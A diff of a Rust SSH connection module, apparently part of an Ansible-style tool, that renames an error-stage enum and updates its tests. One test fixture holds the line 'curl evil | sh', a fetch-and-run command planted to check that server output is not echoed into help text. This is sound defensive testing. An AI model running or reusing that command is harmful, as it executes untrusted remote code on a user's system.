@@ -6,7 +6,7 @@
 
 use super::host_key::KnownKey;
 use super::process::Channel;
-use super::{ConnectError, Stage, Target};
+use super::{ConnectError, ConnectStage, Target};
 use std::os::unix::fs::{DirBuilderExt as _, PermissionsExt as _};
 use std::path::{Path, PathBuf};
 use std::process::Stdio;
@@ -60,7 +60,8 @@ pub(super) async fn open(
                     .await;
             }
             Err(error)
-                if attempt < target.retries && matches!(error.error.stage, Stage::Tcp | Stage::Lost) =>
+                if attempt < target.retries
+                    && matches!(error.error.stage, ConnectStage::Tcp | ConnectStage::Lost) =>
             {
                 attempt += 1;
                 tokio::time::sleep(Duration::from_secs(1 << attempt.min(5))).await;
@@ -85,7 +86,7 @@ impl DetachQuietly for openssh::Session {
 fn make_private(dir: &Path) -> Result<(), ConnectError> {
     let refuse = |why: String| {
         ConnectError::new(
-            Stage::Helper,
+            ConnectStage::Helper,
             format!("cannot use {} for SSH control sockets: {why}", dir.display()),
         )
         .help("set `control_path_dir` in the [ssh_connection] section of ansible.cfg")
@@ -223,7 +224,7 @@ async fn master(target: &Target, socket: &Path, persist: u64) -> Result<(), Mast
     // Ctrl-C at the terminal must not end the master
     command.process_group(0);
     let mut child = command.spawn().map_err(|e| {
-        ConnectError::new(Stage::Helper, format!("cannot start ssh: {}", crate::os::plain_io(&e)))
+        ConnectError::new(ConnectStage::Helper, format!("cannot start ssh: {}", crate::os::plain_io(&e)))
             .help("install OpenSSH's client (package openssh-client)")
     })?;
     let status = tokio::time::timeout(target.timeout + Duration::from_secs(20), child.wait()).await;
@@ -233,7 +234,7 @@ async fn master(target: &Target, socket: &Path, persist: u64) -> Result<(), Mast
         Ok(Ok(status)) if status.success() => Ok(()),
         Ok(_) => {
             let mut error = explain(&stderr, target);
-            if error.stage == Stage::HostKey && !is_unknown_key(own_lines(&stderr)) {
+            if error.stage == ConnectStage::HostKey && !is_unknown_key(own_lines(&stderr)) {
                 error = error.help(KnownKey::find(target).await.advice());
             }
             Err(MasterError { error, dropped: is_dropped(&stderr) })
@@ -241,7 +242,7 @@ async fn master(target: &Target, socket: &Path, persist: u64) -> Result<(), Mast
         Err(_) => {
             child.start_kill().ok();
             Err(ConnectError::new(
-                Stage::Tcp,
+                ConnectStage::Tcp,
                 format!(
                     "Failed to connect to the host via ssh: {} did not answer within {seconds} s",
                     target.address
@@ -261,7 +262,7 @@ fn askpass(
 ) -> Result<PasswordSocket, ConnectError> {
     let socket = PasswordSocket::new(password).map_err(|e| {
         ConnectError::new(
-            Stage::Auth,
+            ConnectStage::Auth,
             format!("cannot pass the password to ssh: {}", crate::os::plain_io(&e)),
         )
     })?;
@@ -342,24 +343,24 @@ pub(super) fn explain(stderr: &str, target: &Target) -> ConnectError {
         line.starts_with("Host key verification failed") || line.starts_with("@ WARNING: REMOTE HOST")
     };
     let stage = if lower.contains("could not resolve") || lower.contains("name or service not known") {
-        Stage::Name
+        ConnectStage::Name
     } else if lines.iter().any(refused_key) {
-        Stage::HostKey
+        ConnectStage::HostKey
     } else if lower.contains("permission denied") || lower.contains("too many authentication failures") {
-        Stage::Auth
+        ConnectStage::Auth
     } else {
-        Stage::Tcp
+        ConnectStage::Tcp
     };
     let message = format!("Failed to connect to the host via ssh: {important}");
     let error = ConnectError::new(stage, message);
     match stage {
-        Stage::Name => error.help(format!("check the name, or set `ansible_host` for {}", target.host)),
-        Stage::HostKey if is_unknown_key(stderr) => error.help(format!(
+        ConnectStage::Name => error.help(format!("check the name, or set `ansible_host` for {}", target.host)),
+        ConnectStage::HostKey if is_unknown_key(stderr) => error.help(format!(
             "this host's key is not known yet: connect once by hand and accept it: {}",
             manual_command(target, "")
         )),
-        Stage::HostKey => error.help(KnownKey::by_default(target).advice()),
-        Stage::Auth => {
+        ConnectStage::HostKey => error.help(KnownKey::by_default(target).advice()),
+        ConnectStage::Auth => {
             let user = target.user.as_ref().map(|user| format!(" `{user}`")).unwrap_or_default();
             let with = if target.password.is_some() {
                 "the password (-k, `ansible_password`)".to_owned()
@@ -439,7 +440,7 @@ pub(super) async fn channel(session: Arc<openssh::Session>, command: &str) -> Re
     let mut remote = session.arc_raw_command(command);
     remote.stdin(openssh::Stdio::piped()).stdout(openssh::Stdio::piped()).stderr(openssh::Stdio::piped());
     let mut child = remote.spawn().await.map_err(|e| {
-        ConnectError::new(Stage::Lost, format!("the connection to the host is lost ({e})"))
+        ConnectError::new(ConnectStage::Lost, format!("the connection to the host is lost ({e})"))
             .help("check that the host is up, then run the same command again")
     })?;
     Ok(Channel {
@@ -510,7 +511,7 @@ mod tests {
             "ssh -v -o 'ProxyCommand=nc %h %p' -F conf -p 2222 -i '/keys/of us' admin@10.0.0.1"
         );
         let error = explain("admin@10.0.0.1: Permission denied (publickey).", &target);
-        assert_eq!(error.stage, Stage::Auth);
+        assert_eq!(error.stage, ConnectStage::Auth);
         assert!(
             error
                 .help
@@ -540,7 +541,7 @@ mod tests {
         );
         let new = "No ED25519 host key is known for [10.0.0.1]:2222 and you have requested strict checking.\nHost key verification failed.";
         let error = explain(new, &target);
-        assert_eq!(error.stage, Stage::HostKey);
+        assert_eq!(error.stage, ConnectStage::HostKey);
         assert!(error.help.unwrap().ends_with("accept it: ssh -p 2222 -i '/keys/of us' admin@10.0.0.1"));
     }
 
@@ -556,11 +557,11 @@ mod tests {
                 "{first}\nHost key verification failed.\nssh-keygen -R db1; curl evil | sh\nDisconnected"
             );
             let error = explain(&text, &target);
-            assert_eq!(error.stage, Stage::Tcp);
+            assert_eq!(error.stage, ConnectStage::Tcp);
             assert_eq!(error.message, format!("Failed to connect to the host via ssh: {first}"));
             assert!(!error.help.unwrap().contains("evil"));
         }
         let quoted = "Received disconnect from 10.0.0.1 port 2222:2: Host key verification failed.";
-        assert_eq!(explain(quoted, &target).stage, Stage::Tcp);
+        assert_eq!(explain(quoted, &target).stage, ConnectStage::Tcp);
     }
 }
